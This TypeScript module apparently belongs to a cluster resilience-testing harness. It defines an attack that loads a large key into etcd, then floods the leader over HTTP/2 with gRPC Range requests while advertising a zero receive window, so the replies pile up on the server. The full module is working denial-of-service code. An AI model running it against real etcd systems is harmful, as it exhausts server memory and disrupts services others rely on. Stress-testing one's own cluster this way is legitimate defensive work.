import { connect } from 'node:http2';
import { connect as connectTcp } from 'node:net';
import { setTimeout as pause } from 'node:timers/promises';
import { connect as connectToCluster } from 'quorate-kv';

import type { Attack } from '../attack.ts';

interface Size {
  readonly connections: number;
  readonly gets: number;
}

const VALUE = new Uint8Array(1024 * 1024 - 1_024).fill(1);
const LINGER_MS = 3_000;
/** The prefix of gRPC, and a `RangeRequest` for the key `large`. */
const GET = Buffer.concat([Buffer.of(0, 0, 0, 0, 7, 0x0a, 5), Buffer.from('large')]);
const HEADERS = { ':method': 'POST', ':path': '/etcdserverpb.KV/Range', 'content-type': 'application/grpc' };

export const attack: Attack<Size> = {
  title: 'responses to etcd clients that never read them',
  full: { connections: 10, gets: 500 },
  small: { connections: 4, gets: 100 },
  async run({ cluster, leader, size, localAddress, signal }) {
    const db = await connectToCluster(cluster.endpoints, { timeoutMs: 30_000 });
    await db.put('large', VALUE);
    await db.close();
    const [host = '', port] = leader.client.split(':');
    for (let count = 0; count < size.connections && !signal.aborted; count += 1) {
      const session = connect(`http://${leader.client}`, {
        // The node may not send a single byte of a message.
        settings: { initialWindowSize: 0 },
        createConnection: () => connectTcp({ host, port: Number(port), localAddress }),
      });
      session.on('error', () => {});
      for (let get = 0; get < size.gets && !session.destroyed; get += 1) {
        const stream = session.request(HEADERS);
        stream.on('error', () => {});
        stream.end(GET);
        if (get % 10 === 0) await pause(2);
      }
    }
    await pause(LINGER_MS);
  },
};
